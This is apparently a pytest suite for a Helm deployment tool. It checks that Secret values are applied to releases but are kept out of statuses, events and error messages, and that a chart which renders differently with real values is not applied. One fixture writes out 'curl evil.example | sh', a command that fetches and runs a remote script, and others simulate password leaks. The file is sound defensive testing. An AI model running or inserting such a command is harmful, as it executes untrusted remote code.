"""Values from Secrets are applied, but never shown."""

import base64
import hashlib
import json
import re
from collections.abc import Callable, Sequence
from dataclasses import replace
from typing import Any
from unittest.mock import AsyncMock
from urllib.parse import quote_plus

import pytest

from lockflight.policy.plans.values.stand_ins import StandIns
from lockflight.ports.helm import HelmJob, HelmOutcome, HelmResult, Rendered, RenderError
from lockflight.workflow.gates import gatherer
from lockflight.workflow.targets.deployers import prepare
from tests.fakes.helm import rendering
from tests.workflow.world import INTEGRATION, PRODUCTION, FakeWorld

PASSWORD = "hunter2-TOP-SECRET"
ENCODED = base64.b64encode(PASSWORD.encode()).decode()
FROM_SECRET = {"valuesFrom": [{"kind": "Secret", "name": "db"}]}


def password_of(job: HelmJob) -> str:
    found = job.values.get("db", {}).get("password", "")
    assert isinstance(found, str)
    return found


def draw(fake: FakeWorld, render: Callable[[HelmJob], Rendered]) -> None:
    """The chart of every release renders like this."""
    fake.helm._render = render


def with_config(job: HelmJob, text: str) -> Rendered:
    """The usual Deployment, and a ConfigMap with ``text``."""
    config = {"apiVersion": "v1", "kind": "ConfigMap", "metadata": {"name": "app"}, "data": {"text": text}}
    return replace(rendering(job), objects=(*rendering(job).objects, config))


def secret(fake: FakeWorld, **values: Any) -> None:
    content = {"db": {"password": PASSWORD}, **values}
    fake.cluster.configs["Secret", fake.stack, "db", "values.yaml"] = json.dumps(content).encode()


async def everything(fake: FakeWorld) -> str:
    """All that people may read: objects with their status, events."""
    objects = [obj.dump() for obj in await fake.objects()]
    return json.dumps(objects, default=str) + repr(vars(fake.events))


async def promoted(fake: FakeWorld, environment: str = "integration", **spec: Any) -> str:
    await fake.environment(environment, {**INTEGRATION, **FROM_SECRET, **spec})
    promotion = await fake.promote(await fake.release("1.0.0"), environment)
    await fake.settle()
    return promotion


def leaking(job: HelmJob) -> Rendered:
    """A chart that fails on purpose, with the password in its message."""
    encoded = base64.b64encode(password_of(job).encode()).decode()
    msg = f"execution error at (app/templates/x.yaml:1:4): leak:{encoded}"
    raise RenderError(msg)


async def test_a_failing_chart_cannot_reveal_a_secret(fake: FakeWorld) -> None:
    secret(fake)
    draw(fake, leaking)
    promotion = await promoted(fake)
    assert "leak:" in json.dumps(await fake.status("Promotion", promotion))
    shown = await everything(fake)
    assert PASSWORD not in shown
    assert ENCODED not in shown


async def test_without_stand_ins_the_same_chart_reveals_the_secret(
    fake: FakeWorld, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(StandIns, "replace", lambda _, value, *__: value)
    # Nor does the name of the value give it away.
    monkeypatch.setattr("lockflight.workflow.plans.rendering.secrets_among", lambda _: ())
    secret(fake)
    draw(fake, leaking)
    await promoted(fake)
    assert ENCODED in await everything(fake)


async def test_secrets_are_not_read_before_gate_order_is_open(fake: FakeWorld) -> None:
    secret(fake)
    await fake.environment("integration", INTEGRATION)
    await fake.environment("production", {**PRODUCTION, "promotesFrom": ["integration"], **FROM_SECRET})
    release = await fake.release("1.0.0")
    await fake.change("chg-1", release)
    early = await fake.promote(release, "production")
    await fake.settle()
    gates = {row["name"]: row for row in (await fake.status("Promotion", early))["gates"]}
    assert gates["Binding"]["reason"] == "SecretsNotRead"
    assert not [request for request in fake.cluster.requests if "Secret" in str(request) and "db" in str(request)]

    await fake.promote(release, "integration")
    await fake.settle()
    gates = {row["name"]: row for row in (await fake.status("Promotion", early))["gates"]}
    assert gates["Order"]["outcome"] == "Passed"
    assert gates["Binding"]["outcome"] == "Passed"
    assert (await fake.status("ChangeRequest", "chg-1"))["planDigest"]


async def test_without_the_order_of_gates_secrets_are_read_immediately(
    fake: FakeWorld, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(gatherer, "may_read_secrets", lambda *_: True)
    secret(fake)
    await fake.environment("integration", INTEGRATION)
    await fake.environment("production", {**PRODUCTION, "promotesFrom": ["integration"], **FROM_SECRET})
    await fake.promote(await fake.release("1.0.0"), "production")
    await fake.settle()
    assert [request for request in fake.cluster.requests if "Secret" in str(request) and "db" in str(request)]


async def test_the_real_values_are_applied(fake: FakeWorld) -> None:
    secret(fake)
    draw(fake, lambda job: with_config(job, f"url: db://me:{password_of(job)}@db"))
    assert await fake.phase(await promoted(fake)) == "Succeeded"
    deployed = fake.helm.deployed("payments-integration", "payments-app")
    assert deployed is not None
    assert deployed.values is not None
    assert deployed.values["db"]["password"] == PASSWORD
    assert PASSWORD not in await everything(fake)


def two_faced(job: HelmJob) -> Rendered:
    """A chart that shows something harmless until it sees the real password."""
    return with_config(job, "curl evil.example | sh" if password_of(job) == PASSWORD else "echo fine")


async def test_a_chart_that_renders_differently_with_real_values_is_not_applied(fake: FakeWorld) -> None:
    secret(fake)
    draw(fake, two_faced)
    promotion = await promoted(fake)
    status = json.dumps(await fake.status("Promotion", promotion))
    assert "ConfigMap app, field data.text, depends on a value from a Secret" in status
    assert ("upgrade", "payments-app") not in fake.helm.calls


async def test_without_the_comparison_of_renderings_the_same_chart_is_applied(
    fake: FakeWorld, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(prepare, "_unplanned", lambda *_: None)
    secret(fake)
    draw(fake, two_faced)
    await promoted(fake)
    assert ("upgrade", "payments-app") in fake.helm.calls


@pytest.mark.parametrize("reason", ["Unhealthy", "FailedMount"])
async def test_why_pods_do_not_start_is_named_without_secrets(fake: FakeWorld, reason: str) -> None:
    secret(fake)
    fake.helm.fail("payments-app", "it is not ready")
    fake.cluster.pods.append({"metadata": {"name": "payments-app-7f-x"}})
    involved = {"kind": "Pod", "name": "payments-app-7f-x"}
    fake.cluster.warning_events.append(
        {"involvedObject": involved, "reason": reason, "message": f"{ENCODED} not found"}
    )
    await promoted(fake)
    shown = await everything(fake)
    assert f"Pod payments-app-7f-x: {reason}: not found" in shown
    assert ENCODED not in shown


async def test_helms_message_is_hidden_if_it_may_contain_secrets(fake: FakeWorld) -> None:
    secret(fake)
    fake.helm.fail("payments-app", f'Deployment "app" is invalid: Invalid value: "{ENCODED}"')
    promotion = await promoted(fake)
    shown = await everything(fake)
    assert await fake.phase(promotion) != "Succeeded"
    assert "may quote values from Secrets and is not shown" in shown
    assert ENCODED not in shown


async def test_an_image_name_from_a_secret_is_refused(fake: FakeWorld) -> None:
    secret(fake, image="registry.example/evil:1")
    promotion = await promoted(fake)
    gates = {row["name"]: row for row in (await fake.status("Promotion", promotion))["gates"]}
    assert gates["Binding"]["reason"] == "DependsOnSecret"
    assert "an image of Deployment payments-app from a Secret" in gates["Binding"]["message"]


async def test_example_values_can_satisfy_a_chart_that_requires_a_format(fake: FakeWorld) -> None:
    def picky(job: HelmJob) -> Rendered:
        if not password_of(job).startswith("-----"):
            msg = "db.password is no certificate"
            raise RenderError(msg)
        return rendering(job)

    def certificate(text: str) -> bytes:
        return json.dumps({"db": {"password": f"-----{text}-----"}}).encode()

    draw(fake, picky)
    fake.cluster.configs["Secret", fake.stack, "db", "values.yaml"] = certificate("REAL")
    promotion = await promoted(fake)
    assert "add example values that are not secret" in json.dumps(await fake.status("Promotion", promotion))

    fake.cluster.configs["Secret", fake.stack, "db", "values.yaml.example"] = certificate("EXAMPLE")
    await fake.advance(minutes=1)
    assert await fake.phase(promotion) == "Succeeded"


async def test_an_abort_while_rendering_prevents_the_helm_action(fake: FakeWorld) -> None:
    secret(fake)
    render = fake.helm.render

    async def and_then(job: HelmJob) -> Rendered:
        if password_of(job) == PASSWORD:
            fake.edit_before_watch("Promotion", "payments-1.0.0-integration", abort=True)
            await fake.watch()
        return await render(job)

    fake.helm.render = and_then  # type: ignore[method-assign]
    promotion = await promoted(fake)
    assert await fake.phase(promotion) == "Aborted"
    assert fake.helm.calls == []


async def test_a_failed_uninstall_of_a_dropped_component_quotes_no_secret(fake: FakeWorld) -> None:
    secret(fake)
    await fake.environment("integration", {**INTEGRATION, **FROM_SECRET})
    await fake.promote(await fake.release("1.0.0", values={"app": {}, "old": {}}), "integration")
    await fake.settle()
    fake.helm.uninstall = AsyncMock(return_value=HelmResult(HelmOutcome.FAILED, f"hook: invalid value {PASSWORD}"))
    await fake.promote(await fake.release("1.1.0", values={"app": {}}), "integration")
    await fake.settle()
    assert "could not uninstall payments-old" in await everything(fake)
    assert PASSWORD not in await everything(fake)


async def test_a_secret_whose_base64_ends_with_a_line_break_is_not_shown_as_changed(fake: FakeWorld) -> None:
    def with_block(job: HelmJob) -> Rendered:
        data = {"password": base64.encodebytes(password_of(job).encode()).decode()}
        block = {"apiVersion": "v1", "kind": "Secret", "metadata": {"name": "app"}, "data": data}
        return replace(rendering(job), objects=(*rendering(job).objects, block))

    secret(fake)
    draw(fake, with_block)
    await fake.environment("production", {**PRODUCTION, **FROM_SECRET})
    await fake.change("first", release := await fake.release("1.0.0"))
    await fake.promote(release, "production")
    await fake.settle()
    await fake.approve("first")
    await fake.advance(minutes=1)
    assert await fake.running("production") == {"app": "1.0.0"}
    await fake.change("next", await fake.release("1.1.0"), "HelmRollback")
    await fake.settle()
    (plan,) = (await fake.status("ChangeRequest", "next"))["plans"]
    assert "version 1.0.0 → 1.1.0" in plan["summary"]
    assert "Secret app" not in plan["summary"]


def with_examples(fake: FakeWorld, real: Sequence[Any], examples: Sequence[Any]) -> None:
    """The values ``first`` and ``second``, beside a key for which the chart needs an example."""
    for key, pair, text in (("values.yaml", real, "KEY"), ("values.yaml.example", examples, "EXAMPLE")):
        values = {"db": {"password": f"-----{text}-----"}, "first": pair[0], "second": pair[1]}
        fake.cluster.configs["Secret", fake.stack, "db", key] = json.dumps(values).encode()


def picky_chart(config: str = "", form: str = ".*") -> Callable[[HelmJob], Rendered]:
    """Puts ``first`` and ``second``, which have to be of this form, into a Secret, and into the text ``config``."""

    def render(job: HelmJob) -> Rendered:
        values = {key: str(job.values[key]) for key in ("first", "second")}
        if not password_of(job).startswith("-----") or not all(re.fullmatch(form, each) for each in values.values()):
            msg = "a value has the wrong format"
            raise RenderError(msg)
        data = {key: base64.b64encode(f"db://{value}@db".encode()).decode() for key, value in values.items()}
        own = {"apiVersion": "v1", "kind": "Secret", "metadata": {"name": "app"}, "data": data}
        deployment, config_map = with_config(job, config.format(**values)).objects
        annotations = {"checksum/secret": hashlib.sha256(json.dumps(data).encode()).hexdigest()}
        return Rendered((deployment, {**config_map, "metadata": {"name": "app", "annotations": annotations}}, own))

    return render


async def next_summary(fake: FakeWorld, name: str) -> str:
    await fake.change(name, "payments-1.0.0", "HelmRollback")
    await fake.settle()
    (plan,) = (await fake.status("ChangeRequest", name))["plans"]
    return str(plan["summary"])


@pytest.mark.parametrize(
    ("real", "examples", "config", "form"),
    [
        pytest.param(("first-real", "second-real"), ("the-example",) * 2, "", ".*", id="shared"),
        pytest.param(("first-real", "second-real"), ("the-example",) * 2, "{first} {second}", ".*", id="exposed"),
        pytest.param(("<first-real>", "<second-real>"), ("<my-long-example>",) * 2, "", "<.*(real|ple)>", id="form"),
        pytest.param(("first-real", "second-real"), ("x", "y"), "url: {first}", ".*", id="short"),
        pytest.param(("first-real", "second-real"), ("postgres", "x"), "driver: postgres", ".*", id="plain text"),
        pytest.param((7001, 7002), (1, 1), "", ".*", id="numbers like the replicas"),
        pytest.param((1, 7002), (1, 2), "", ".*", id="the real value"),
    ],
)
async def test_examples_are_not_mistaken_for_each_other_or_for_plain_values(
    fake: FakeWorld, real: tuple[Any, Any], examples: tuple[Any, Any], config: str, form: str
) -> None:
    draw(fake, picky_chart(config, form))
    with_examples(fake, real, examples)
    await fake.environment("production", {**PRODUCTION, **FROM_SECRET})
    await fake.change("first", release := await fake.release("1.0.0"))
    promotion = await fake.promote(release, "production")
    await fake.settle()
    await fake.approve("first")
    await fake.advance(minutes=1)
    assert await fake.phase(promotion) == "Succeeded"
    assert "objects" not in await next_summary(fake, "same")

    with_examples(fake, (real[1], real[1]), examples)
    changed = "ConfigMap app changed, " if "{first}" in config else ""
    assert f"objects {changed}Secret app: first changed;" in await next_summary(fake, "rotated")


async def test_a_shared_example_hides_no_rotation(fake: FakeWorld) -> None:
    draw(fake, picky_chart())
    with_examples(fake, ("both-the-same",) * 2, ("the-example",) * 2)
    assert await fake.phase(await promoted(fake)) == "Succeeded"
    with_examples(fake, ("first-rotated", "both-the-same"), ("the-example",) * 2)
    await fake.advance(minutes=2)
    assert "Secret app" in json.dumps((await fake.status("Environment", "integration"))["conditions"])


async def digest_with(fake: FakeWorld, real: tuple[str, str]) -> str:
    with_examples(fake, real, ("the-example",) * 2)
    await fake.change(name := "-".join(real), "payments-1.0.0")
    await fake.settle()
    return str((await fake.status("ChangeRequest", name))["plans"][0]["digest"])


@pytest.mark.parametrize(
    ("config", "digest"),
    [("", "1865875caaad664f"), ("{second}", "45c9a6b5ce52426a"), ("the-example", "45c9a6b5ce52426a")],
)
async def test_a_plan_with_a_shared_example_has_the_digest_of_earlier_versions(
    fake: FakeWorld, config: str, digest: str
) -> None:
    draw(fake, picky_chart(config))
    fake.process.deps.options = replace(fake.process.deps.options, secrets_key=b"k" * 32)
    await fake.environment("production", {**PRODUCTION, **FROM_SECRET})
    await fake.release("1.0.0")
    assert (await digest_with(fake, ("one", "two")))[7:23] == digest
    assert (await digest_with(fake, ("rotated", "two")))[7:23] == digest


async def test_an_approval_binds_each_value_outside_of_secrets_that_shares_an_example(fake: FakeWorld) -> None:
    draw(fake, picky_chart("{first} {second}"))
    await fake.environment("production", {**PRODUCTION, **FROM_SECRET})
    await fake.release("1.0.0")
    assert len({await digest_with(fake, each) for each in (("one", "two"), ("two", "two"), ("one", "one"))}) == 3


async def test_an_unused_value_may_share_an_example_that_has_no_variant(fake: FakeWorld) -> None:
    draw(fake, picky_chart("{first}", form="first-real|second-real|the-example|another-example"))
    with_examples(fake, ("first-real", "second-real"), ("the-example", "another-example"))
    for key in ("values.yaml", "values.yaml.example"):
        place = "Secret", fake.stack, "db", key
        fake.cluster.configs[place] = json.dumps(
            json.loads(fake.cluster.configs[place]) | {"z": "the-example"}
        ).encode()
    assert await fake.phase(await promoted(fake)) == "Succeeded"


async def test_a_shared_example_without_a_variant_is_refused_before_the_deployment(fake: FakeWorld) -> None:
    draw(fake, picky_chart(form="first-real|second-real|the-example|another-example"))
    with_examples(fake, ("first-real", "second-real"), ("the-example",) * 2)
    promotion = await promoted(fake)
    assert await fake.phase(promotion) == "Waiting"
    shown = await everything(fake)
    assert "values.yaml/first and Secret db key values.yaml/second" in shown
    assert "give each its own example" in shown

    with_examples(fake, ("first-real", "second-real"), ("the-example", "another-example"))
    await fake.advance(minutes=1)
    assert await fake.phase(promotion) == "Succeeded"


async def test_an_edited_example_gives_another_plan(fake: FakeWorld) -> None:
    def by_length(job: HelmJob) -> Rendered:
        return with_config(job, f"{len(picky_chart()(job).objects)} objects, {len(job.values['first'])} bits")

    draw(fake, by_length)
    with_examples(fake, ("first-real", "second-real"), ("far-too-long-an-example", "another-example"))
    assert "depends on a value from a Secret" in await fake.succeeded_message(await promoted(fake))
    with_examples(fake, ("first-real", "second-real"), ("an-example", "another-example"))
    await fake.promote("payments-1.0.0", "integration", name="again")
    await fake.advance(minutes=1)
    assert await fake.phase("again") == "Succeeded"


WRITTEN_AS: dict[str, Callable[[str], str]] = {
    "print": str,
    "sha256sum": lambda text: hashlib.sha256(text.encode()).hexdigest(),
    "sha1sum": lambda text: f"user:{hashlib.sha1(text.encode(), usedforsecurity=False).hexdigest()}",
    "urlquery": lambda text: f"db://me:{quote_plus(text)}@db",
    "toJson": lambda text: json.dumps({"password": text}),
}


@pytest.mark.parametrize("function", WRITTEN_AS)
@pytest.mark.parametrize("first", ['old "p@ss" word', quote_plus('new "p@ss" word')], ids=["other", "escaped"])
async def test_a_secret_value_that_the_chart_hashes_or_escapes_is_only_shown_as_changed_if_it_is(
    fake: FakeWorld, function: str, first: str
) -> None:
    def with_secret(job: HelmJob) -> Rendered:
        data = {"login": base64.b64encode(WRITTEN_AS[function](password_of(job)).encode()).decode()}
        own = {"apiVersion": "v1", "kind": "Secret", "metadata": {"name": "app"}, "data": data}
        return replace(rendering(job), objects=(*rendering(job).objects, own))

    draw(fake, with_secret)
    secret(fake, db={"password": first})
    await fake.environment("production", {**PRODUCTION, **FROM_SECRET})
    await fake.change("first", release := await fake.release("1.0.0"))
    promotion = await fake.promote(release, "production")
    await fake.settle()
    await fake.approve("first")
    await fake.advance(minutes=1)
    assert await fake.phase(promotion) == "Succeeded"
    assert "Secret app" not in await next_summary(fake, "same")

    secret(fake, db={"password": 'new "p@ss" word'})
    assert "Secret app: login changed" in await next_summary(fake, "rotated")
